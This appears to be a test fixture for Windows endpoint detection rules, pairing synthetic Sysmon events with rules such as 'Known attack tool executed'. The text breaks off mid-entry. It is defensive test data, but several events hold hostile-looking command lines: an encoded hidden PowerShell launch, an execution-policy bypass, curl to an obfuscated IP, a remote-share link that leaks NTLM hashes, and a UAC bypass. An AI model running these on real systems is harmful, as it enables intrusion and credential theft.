- rule: Attack toolkit function in a command line (PowerSploit, Nishang)
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell -c "Import-Module .\PowerUp.ps1; Invoke-AllChecks"'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell -c "Invoke-Command { Get-Date }"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe', CommandLine: 'powershell Get-DomainController'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files (x86)\Microsoft\Edge\Application\msedge.exe',
       ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'msedge.exe https://attack.example/PowerSploit'}
- rule: C2 framework command line (Cobalt Strike beacon, Empire, Metasploit)
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: powershell -noP -sta -w 1 -enc SQBFAFgA}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: powershell -NoProfile -File a.ps1}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'cmd.exe/c dir'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'cmd /q /c chcp 65001'}
- rule: Known attack tool executed (Mimikatz, Rubeus, SharpHound)
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Users\ann\a.exe', OriginalFileName: Rubeus.exe,
       ParentImage: 'C:\Windows\System32\cmd.exe', CommandLine: a.exe}
    - {Channel: Security, EventID: 4688, Computer: ws1.example,
       NewProcessName: 'C:\a\SharpHound.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files 2\a.exe', OriginalFileName: Rubeus.exe,
       ParentImage: 'C:\Windows\System32\cmd.exe', CommandLine: a.exe}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\App\a.exe', OriginalFileName: Rubeus.exe,
       ParentImage: 'C:\Windows\System32\cmd.exe', CommandLine: a.exe}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\a\app.exe', ParentImage: 'C:\Windows\System32\cmd.exe', CommandLine: app.exe}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Tools\PingCastle.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'PingCastle.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Users\ann\Downloads\Certify.Setup.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'Certify.Setup.exe', Description: 'Certify The Web Setup'}
- rule: Security testing or password recovery tool executed
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Tools\PingCastle.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'PingCastle.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell Import-Module AADInternals'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\Hydra\hydra.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'hydra.exe'}
- rule: Sysinternals tool EULA accepted in the registry
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Users\ann\Downloads\PsService.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-500\Software\Sysinternals\PsService\EulaAccepted',
       Details: 'DWORD (0x00000001)'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Tools\procexp64.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-500\Software\Sysinternals\Process Explorer\EulaAccepted',
       Details: 'DWORD (0x00000001)'}
- rule: Process injection with a remote thread
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 8, Computer: ws1.example,
       SourceImage: 'C:\Users\Public\a.exe', TargetImage: 'C:\Windows\explorer.exe',
       StartModule: '-', StartFunction: '-'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 8, Computer: ws1.example,
       SourceImage: 'C:\Users\Public\vmtoolsd.exe', TargetImage: 'C:\Windows\explorer.exe',
       StartModule: '-', StartFunction: '-'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 8, Computer: ws1.example,
       SourceImage: 'C:\Program Files\PowerShell\7\pwsh.exe',
       TargetImage: 'C:\Windows\explorer.exe', StartModule: '-', StartFunction: '-'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 8, Computer: ws1.example,
       SourceImage: 'C:\Users\Public\werfault.exe', TargetImage: 'C:\Windows\System32\WerFault.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 8, Computer: ws1.example,
       SourceImage: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       TargetImage: 'C:\Windows\System32\conhost.exe'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 8, Computer: ws1.example,
       SourceImage: 'C:\Windows\System32\csrss.exe', TargetImage: 'C:\Windows\System32\cmd.exe',
       StartModule: 'C:\Windows\System32\KERNELBASE.dll', StartFunction: CtrlRoutine}
- rule: Process hollowing or image tampering
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 25, Computer: ws1.example,
       Image: 'C:\Windows\System32\notepad.exe', Type: Image is replaced}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 25, Computer: ws1.example,
       Image: 'C:\Users\kim\AppData\Local\Temp\a.exe', Type: 'Image is replaced'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 25, Computer: ws1.example,
       Image: 'C:\Program Files\Google\Chrome\Application\chrome.exe', Type: Image is replaced}
- rule: Image tampering in an application installed for one user
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 25, Computer: ws1.example,
       Image: 'C:\Users\ann\AppData\Local\Temp\chrome.exe', Type: 'Image is replaced'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 25, Computer: ws1.example,
       Image: 'C:\Program Files\Google\Chrome\Application\chrome.exe', Type: 'Image is replaced'}
- rule: PowerShell or .NET runtime loaded by an unusual process
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 7, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe',
       ImageLoaded: 'C:\Windows\assembly\System.Management.Automation.ni.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 7, Computer: ws1.example,
       Image: 'C:\Users\Public\Microsoft\a.exe',
       ImageLoaded: 'C:\Windows\assembly\System.Management.Automation.ni.dll'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 7, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ImageLoaded: 'C:\Windows\assembly\System.Management.Automation.ni.dll'}
- rule: Credential access DLL loaded by an unusual process
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 7, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe', ImageLoaded: 'C:\Windows\System32\comsvcs.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 7, Computer: ws1.example,
       Image: 'C:\Users\Public\Microsoft\a.exe', ImageLoaded: 'C:\Windows\System32\vaultcli.dll'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 7, Computer: ws1.example,
       Image: 'C:\Windows\System32\Taskmgr.exe', ImageLoaded: 'C:\Windows\System32\dbgcore.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 7, Computer: ws1.example,
       Image: 'C:\Program Files\Microsoft Office\root\Office16\WINWORD.EXE',
       ImageLoaded: 'C:\Windows\System32\dbgcore.dll'}
- rule: 'Possible NTLM leak: app link (search-ms, ms-word) with a remote path'
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\WindowsApps\Microsoft.ScreenSketch\SnippingTool.exe',
       ParentImage: 'C:\Program Files (x86)\Microsoft\Edge\Application\msedge.exe',
       CommandLine: '"SnippingTool.exe"
         ms-screensketch:edit?&filePath=%%5C%%5C203.0.113.9%%5Cshare'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\WindowsApps\Microsoft.ScreenSketch\SnippingTool.exe',
       ParentImage: 'C:\Program Files (x86)\Microsoft\Edge\Application\msedge.exe',
       CommandLine: '"SnippingTool.exe"
         ms-screensketch:edit?&filePath=%%5C%%5C203.0.113.9%%5Cshare#onedrive'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\WindowsApps\Microsoft.ScreenSketch\SnippingTool.exe',
       ParentImage: 'C:\Program Files (x86)\Microsoft\Edge\Application\msedge.exe',
       CommandLine: '"SnippingTool.exe" ms-screensketch:edit'}
- rule: Obfuscated IP address or homoglyphs in a command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'curl http://0x7f000001/a'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe', CommandLine: "powershell \u2013enc SQBFAFgA"}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Users\Public\winword.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'curl http://0x7f000001/a'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\ping.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: ping 192.168.1.1}
- rule: Emoji in a command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe', CommandLine: 'powershell -c "$a=''😀''"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Users\Public\chrome.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell -c "$a=''😀''"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Users\Public\spotify.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell -c "$a=''😀''"'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe', CommandLine: 'powershell -c "Get-Date"'}
- rule: CI runner or cloud management agent registered
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Users\ann\.dev-env\bin\Runner.Listener.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: '"Runner.Listener.exe"  configure --url https://github.com/a/b --unattended
         --token abc --name a'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\config.cmd', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: config.cmd --help}
- rule: AI agent skill or MCP server installed
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\nodejs\node.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: '"C:\Program Files\nodejs\\node.exe"  "C:\Program
         Files\nodejs\\node_modules\npm\bin\npx-cli.js" skills add a/b'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\nodejs\node.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: node npx-cli.js webpack}
- rule: 'Possible UAC bypass: Explorer started with /NOUACCHECK'
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\explorer.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: explorer.exe /NOUACCHECK}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\explorer.exe', ParentImage: 'C:\Users\Public\svchost.exe',
       CommandLine: 'explorer.exe /NOUACCHECK'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\explorer.exe', ParentImage: 'C:\Windows\System32\svchost.exe',
       CommandLine: explorer.exe /NOUACCHECK}
- rule: Task Manager spawned a shell
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\taskmgr.exe',
       CommandLine: cmd}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\mmc.exe', ParentImage: 'C:\Windows\System32\taskmgr.exe',
       CommandLine: mmc services.msc}
- rule: Archive tool, updater or similar program spawned a shell
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Program Files\WinRAR\WinRAR.exe',
       CommandLine: cmd /c a.bat}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Program Files\WinRAR\WinRAR.exe',
       CommandLine: 'cmd /c a.bat & rem C:\Program Files'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe',
       ParentImage: 'C:\Program Files\VMware\VMware Tools\vmtoolsd.exe',
       CommandLine: 'cmd /c "C:\Program Files\VMware\VMware Tools\poweron-vm-default.bat"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\userinit.exe',
       CommandLine: 'cmd.exe /c usrlogon.cmd'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Program Files\VMware\VMware Tools\vmtoolsd.exe',
       CommandLine: 'powershell -File C:\Windows\Temp\setup.ps1'}
- rule: Dual-use administration tool executed (Process Hacker, NirCmd, Sysinternals)
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\a\ProcessHacker.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: ProcessHacker.exe}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Tools\handle64.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: handle64.exe -accepteula a.txt}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files 2\ProcessHacker.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: ProcessHacker.exe}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\a\procexp64.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: procexp64.exe}
- rule: PowerShell script run from a user-writable directory
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell -ep bypass -f C:\Users\Public\a.ps1'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Program Files 2\a.exe',
       CommandLine: 'powershell -ep bypass -f C:\Users\Public\a.ps1'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Program Files\PowerShell\7\pwsh.exe',
       CommandLine: 'powershell -ep bypass -f C:\Users\Public\a.ps1'}
    - - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
         Image: 'C:\Windows\System32\notepad.exe', ParentImage: 'C:\Windows\System32\notepad.exe',
         CommandLine: 'C:\Windows\System32\notepad.exe', TimeCreated: '2026-01-05T08:00:00Z'}
      - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
         Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
         ParentImage: 'C:\Users\Public\Microsoft VS Code\Code.exe',
         CommandLine: 'powershell -ep bypass -f C:\Users\Public\a.ps1',
         TimeCreated: '2026-01-05T11:00:00Z'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\svchost.exe',
       CommandLine: 'powershell -File C:\Scripts\night.ps1'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Users\ann\AppData\Local\Programs\Microsoft VS Code\Code.exe',
       CommandLine: 'powershell -ep bypass -f C:\Users\Public\a.ps1'}
- rule: Core system process spawned a shell
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\lsass.exe',
       CommandLine: cmd.exe}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\services.exe', ParentImage: 'C:\Windows\System32\wininit.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\notepad.exe', ParentImage: 'C:\Windows\System32\sihost.exe',
       CommandLine: 'notepad.exe'}
- rule: Program in a public or temporary directory spawned a shell
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Users\Public\a.exe',
       CommandLine: cmd /c dir}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Users\Public\a.exe',
       CommandLine: 'cmd /c dir & rem C:\Program Files'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Users\Public\update.exe',
       CommandLine: 'cmd /c dir'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Users\ann\Downloads\AppSetup.exe',
       CommandLine: 'cmd /c dir', IntegrityLevel: High}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\regsvr32.exe', ParentImage: 'C:\Users\Public\a.exe',
       CommandLine: 'regsvr32 /s "C:\Program Files\7-Zip\7-zip.dll"'}
- rule: Command output redirected to a temporary or public directory
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'cmd /c systeminfo > %TEMP%\a.txt'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Program Files 2\a.exe',
       CommandLine: 'cmd /c systeminfo > %TEMP%\a.txt'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Program Files\PowerShell\7\pwsh.exe',
       CommandLine: 'cmd /c systeminfo > %TEMP%\a.txt'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Users\Public\setup.exe',
       CommandLine: 'cmd /c systeminfo > %TEMP%\a.txt', IntegrityLevel: High}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'cmd /c systeminfo > a.txt'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\Temp\setup.exe',
       CommandLine: 'cmd /c systeminfo > %TEMP%\a.txt', IntegrityLevel: System}
- rule: Forced file deletion from the command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'cmd /c del /f C:\Users\ann\a.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'cmd /c del /f C:\Users\ann\a.exe & rem uninst'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'cmd /c del /f a.exe uninst'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: cmd /c del a.txt}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'cmd /c rd /s /q C:\src\build'}
- rule: Driver installed with pnputil
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\pnputil.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'pnputil.exe -i -a C:\a\a.inf'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\pnputil.exe', ParentImage: 'C:\Program Files 2\a.exe',
       CommandLine: 'pnputil.exe -i -a C:\a\a.inf'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\pnputil.exe',
       ParentImage: 'C:\Program Files\PowerShell\7\pwsh.exe',
       CommandLine: 'pnputil.exe -i -a C:\a\a.inf'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\pnputil.exe', ParentImage: 'C:\Users\Public\setup.exe',
       CommandLine: 'pnputil.exe -i -a C:\a\a.inf', IntegrityLevel: High}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\pnputil.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: pnputil /enum-drivers}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\pnputil.exe', ParentImage: 'C:\Windows\Temp\setup.exe',
       CommandLine: 'pnputil.exe -i -a C:\a\a.inf', IntegrityLevel: System}
- rule: Exploit or attack tool cloned with Git
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\Git\cmd\git.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'git clone https://github.com/a/CVE-2099-1-exploit'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\Git\cmd\git.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'git clone https://github.com/a/b'}
- rule: Program invoked by its 8.3 short name
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\a\PAYLOA~1.EXE', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'PAYLOA~1.EXE'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\a\PAYLOA~1.EXE', ParentImage: 'C:\Program Files 2\a.exe',
       CommandLine: 'PAYLOA~1.EXE'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\a\PAYLOA~1.EXE', ParentImage: 'C:\Program Files\PowerShell\7\pwsh.exe',
       CommandLine: 'PAYLOA~1.EXE'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\a\PAYLOA~1.EXE', ParentImage: 'C:\Users\Public\setup.exe',
       CommandLine: 'PAYLOA~1.EXE', IntegrityLevel: High}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\a\a.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'C:\PROGRA~1\a\a.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\a\PAYLOA~1.EXE', ParentImage: 'C:\Windows\Temp\setup.exe',
       CommandLine: 'PAYLOA~1.EXE', IntegrityLevel: System}
- rule: Attack tool or its output written to disk
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\a.exe', TargetFilename: 'C:\Users\ann\20260102030405_BloodHound.zip'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\system32\cmd.exe', TargetFilename: 'C:\Windows\__1628000000.1234'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\a.exe', TargetFilename: 'C:\Users\Public\a.pf\20260102030405_BloodHound.zip'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\a.exe', TargetFilename: 'C:\Users\ann\report.zip'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       TargetFilename: 'C:\Program Files\WindowsPowerShell\Modules\Build\Invoke-Build.ps1'}
- rule: Executable or script dropped by a script host
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       TargetFilename: 'C:\Users\ann\AppData\Local\Temp\a.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
